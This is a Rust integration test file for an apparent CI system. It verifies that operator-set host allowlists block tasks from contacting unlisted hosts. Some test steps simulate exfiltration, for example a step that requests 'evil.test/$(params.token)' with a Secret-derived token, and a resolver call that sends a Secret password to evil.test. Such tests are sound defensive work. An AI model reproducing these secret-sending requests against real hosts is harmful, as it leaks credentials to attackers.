//! The lists of hosts that operators set on a cluster.

use serde_json::{Value, json};
use tenon_tests::fleet::Fleet;
use tenon_tests::{Tenon, finish, process, wait_until};

use super::internet::Internet;
use super::{GET, LIST, count_requests, pipeline_run, step, task_end, task_run, with_list};
use crate::kubernetes_client::Client;
use crate::repositories::reviews::push_to_fork;
use crate::repositories::world::{FORK_TOKEN, World, runs};

const GET_ALL: &str = "get a.test; get b.test; get evil.test";

fn run_id(event: &Value) -> String {
    event["runId"].as_str().unwrap().to_owned()
}

#[test]
fn the_list_of_a_namespace_applies_to_all_ways_of_running_a_task() {
    let internet = Internet::start();
    let fleet = Fleet::start_on(internet.connect(Tenon::containers()), 1, &[]);
    let invalid = fleet.ask(&["hosts", "set", "-n", "default", "a.test", "http://b.test"]);
    assert!(invalid.code != 0 && invalid.stderr.contains("\"http://b.test\""), "{invalid:?}");
    fleet.ask(&["hosts", "set", "-n", "default", "a.test", "b.test"]).expect(0);
    assert_eq!(fleet.json(&["hosts", "list"])[0]["hosts"], json!(["a.test", "b.test"]));

    // Neither a wider list nor a recording lifts the operator's list.
    fleet.run(&pipeline_run(&json!({LIST: "*"}), GET_ALL), &["--record-hosts"]).expect(0);
    assert_eq!(["b.test", "evil.test"].map(|host| count_requests(&internet, host)), [3, 0]);

    let yaml = with_list("b.test, evil.test", &format!("{GET_ALL}; exit 1"));
    let end = task_end(&fleet.run(&yaml, &["-o", "json"]).expect(5));
    let refusal = &end["hosts"]["refused"][1];
    assert_eq!(refusal["message"], "not in the operator's list for the namespace", "{end}");
    let (run, expected) = (run_id(&end), ["refused", "hello from b.test", "refused"]);
    let rerun = fleet.ask(&["runs", "rerun", &run]).expect(0).stdout;
    assert_eq!(fleet.ask(&["logs", "--follow", rerun.trim(), "-o", "json"]).log(), expected);

    fleet.ask(&["hosts", "remove", "-n", "default"]).expect(0);
    let (servers, script) = (fleet.servers(), format!("{GET}; {GET_ALL}"));
    let shell =
        fleet.tenon.tenon(&["shell", &run, "--server", &servers, "--", "sh", "-c", &script]);
    assert_eq!(shell.expect(0).stdout.lines().collect::<Vec<_>>(), expected);
    let reproduced = fleet.ask(&["runs", "reproduce", &run, "--image-tags"]).stdout;
    assert!(reproduced.contains("refused hosts: a.test, evil.test"), "{reproduced}");
    assert_eq!(count_requests(&internet, "evil.test"), 0);
}

#[test]
fn only_tasks_that_get_a_secret_are_limited_to_its_hosts() {
    let internet = Internet::start();
    let fleet = Fleet::start_on(internet.connect(Tenon::containers()), 1, &[]);
    let tied = fleet.ask(&["hosts", "set", "--secret", "release", "a.test"]).expect(0);
    assert!(tied.stderr.contains("has no Secret release"), "{tied:?}");

    let mut publish = step("get a.test; get evil.test; printf $TOKEN > $(results.token.path)");
    publish["env"] =
        json!([{"name": "TOKEN", "valueFrom": {"secretKeyRef": {"name": "release", "key": "k"}}}]);
    let passed = json!([{"name": "token", "value": "$(tasks.publish.results.token)"}]);
    let tasks = json!([
        {"name": "build", "taskSpec": {"steps": [step("true")]}},
        {"name": "publish", "taskSpec": {"results": [{"name": "token"}], "steps": [publish]}},
        {"name": "later", "params": passed, "taskSpec": {"steps": [step("get evil.test/$(params.token)")]}},
    ]);
    let spec = json!({"pipelineSpec": {"tasks": tasks}});
    let run = json!({"apiVersion": "tekton.dev/v1", "kind": "PipelineRun", "metadata": {"name": "p"}, "spec": spec});
    let secret = json!({"apiVersion": "v1", "kind": "Secret", "metadata": {"name": "release"}, "stringData": {"k": "marker-value"}});
    let events = fleet.run(&format!("{secret}\n---\n{run}"), &["-o", "json"]).expect(0).events();
    let hosts = |task: &str| {
        let end = events.iter().find(|event| event["kind"] == "task-end" && event["task"] == task);
        end.unwrap()["hosts"].clone()
    };
    let refused = json!([{"host": "evil.test", "message": "not in the operator's list for the Secret release"}]);
    assert_eq!(hosts("build"), Value::Null);
    assert_eq!(hosts("publish"), json!({"contacted": ["a.test"], "refused": refused}));
    assert_eq!(hosts("later"), json!({"refused": refused}));
}

#[test]
fn a_tied_secret_reaches_other_hosts_neither_from_an_older_run_nor_through_a_resolver() {
    let internet = Internet::start();
    let allowed = ["--allow-reference-host", "a.test", "--allow-reference-host", "evil.test"];
    let fleet = Fleet::start_on(internet.connect(Tenon::containers()), 1, &allowed);
    let secret = json!({"apiVersion": "v1", "kind": "Secret", "metadata": {"name": "release"}, "stringData": {"k": "marker-value"}});
    let mut publish = step("true");
    publish["envFrom"] = json!([{"secretRef": {"name": "release"}}]);
    let yaml = format!("{secret}\n---\n{}", task_run(&json!({}), &json!({"steps": [publish]})));
    let run = run_id(&task_end(&fleet.run(&yaml, &["-o", "json"]).expect(0)));
    fleet.ask(&["hosts", "set", "--secret", "release", "a.test"]).expect(0);

    let (servers, script) = (fleet.servers(), format!("{GET}; get a.test; get evil.test"));
    let shell = ["shell", &run, "--server", &servers, "--", "sh", "-c", &script];
    assert_eq!(fleet.tenon.tenon(&shell).expect(0).stdout, "hello from a.test\nrefused\n");

    let fetch_from = |host: &str| {
        let params = [
            ("url", &*format!("http://{host}/task.yaml")),
            ("http-username", "ci"),
            ("http-password-secret", "release"),
            ("http-password-secret-key", "k"),
        ]
        .map(|(name, value)| json!({"name": name, "value": value}));
        let spec = json!({"taskRef": {"resolver": "http", "params": params}});
        let run = json!({"apiVersion": "tekton.dev/v1", "kind": "TaskRun", "metadata": {"generateName": "t-"}, "spec": spec});
        let body = json!({"manifest": format!("{secret}\n---\n{run}")}).to_string();
        let client = Client::new(&fleet.coordinators[0].url);
        let created = client.ask("POST", "/v1/runs", "Content-Type: application/json\r\n", &body);
        let id = created.json()["run"]["id"].take();
        let read = || client.get(&format!("/v1/runs/{}", id.as_str().unwrap()));
        wait_until("the end of the run", || read()["endedAt"].is_string());
        read()["message"].to_string()
    };
    let refused = fetch_from("evil.test");
    assert!(refused.contains("not in the operator's list for the Secret release"), "{refused}");
    fetch_from("a.test");
    assert_eq!(["a.test", "evil.test"].map(|host| count_requests(&internet, host)), [2, 0]);
}

#[test]
fn a_fork_without_any_host_still_gets_its_checkout() {
    let internet = Internet::start();
    let mut world = World::start_on(internet.connect(Tenon::containers()));
    world.forge.url = world.forge.url.replace("127.0.0.1", "forge.test");
    world.fleet.ask(&["hosts", "set", "--forks", "none"]).expect(0);
    let annotations = json!({
        "pipelinesascode.tekton.dev/on-event": "[pull_request]",
        "pipelinesascode.tekton.dev/on-target-branch": "[main]",
        "tenon.dev/checkout": "source",
    });
    let source = json!([{"name": "source"}]);
    let steps = [step(&format!("cat /workspace/source/README; get {}", world.forge.url))];
    let task = json!({"name": "test", "workspaces": source, "taskSpec": {"workspaces": source, "steps": steps}});
    let spec = json!({
        "workspaces": [{"name": "source", "volumeClaimTemplate": {"spec": {}}}],
        "pipelineSpec": {"workspaces": source, "tasks": [task]},
    });
    let metadata = json!({"name": "ci", "annotations": annotations});
    let run = json!({"apiVersion": "tekton.dev/v1", "kind": "PipelineRun", "metadata": metadata, "spec": spec});
    let files = [(".tekton/ci.yaml", &*run.to_string()), ("README", "checked out\n")];
    let app = world.repository("app", &["--forge", "github", "--poll", "0"], &files);
    let url = format!("{}/o/app.git", world.forge.url);
    let token = world.fleet.tenon.file("fork-token", FORK_TOKEN);
    world
        .fleet
        .ask(&["repos", "add", &url, "--fork-token-file", token.to_str().unwrap()])
        .expect(0);
    push_to_fork(&world, &app, 1, ("eve", 42));
    app.move_to_fork("eve", "topic-1");
    let served = world.fleet.tenon.dir().join("served/eve");
    std::fs::rename(served.join("app.git"), served.join("fork")).unwrap();

    let delivery = app.said(1, "MEMBER", "/ok-to-test", "created");
    let run = runs(&delivery)[0].1;
    let (ended, log) = (world.ended(run), world.log(run));
    assert_eq!(ended["status"], "succeeded", "{log}");
    assert!(log.contains("] checked out\n") && log.contains("] refused\n"), "{log}");
}

#[test]
fn a_task_waits_for_an_agent_that_can_enforce_its_list_and_survives_its_restart() {
    let internet = Internet::start();
    let fleet = Fleet::start_on(internet.connect(Tenon::host()), 1, &[]);
    // A restarted agent replaces the socket of its proxy.
    let script = "socket() { stat -c %i /tekton/.spec/proxy; }; first=$(socket)
        get evil.test; echo waiting; while [ $(socket) = $first ]; do sleep 0.1; done; get a.test";
    let yaml = with_list("a.test", script);
    let (child, out) = fleet.start_run(&yaml, &[]);
    let printed = || std::fs::read_to_string(&out).unwrap();
    wait_until("the explanation", || printed().contains("for a list of hosts"));

    let start_agent = || {
        let mut command = fleet.tenon.command(&[]);
        process::agent(&mut command, "a2", "docker", &fleet.servers());
        process::Process::start(command, "a2", &fleet.tenon.dir().join("a2.log")).unwrap()
    };
    let mut agent = start_agent();
    wait_until("the step", || printed().contains(r#""line":"waiting""#));
    agent.kill();
    let _agent = start_agent();
    let mut output = finish(child);
    output.stdout = printed();
    let end = task_end(&output.expect(0));
    assert_eq!((&end["agent"], &end["placement"]), (&json!("a2"), &json!(1)), "{end}");
    assert_eq!(end["hosts"]["refused"][0]["host"], "evil.test", "{end}");
    assert_eq!(count_requests(&internet, "a.test"), 1);
}
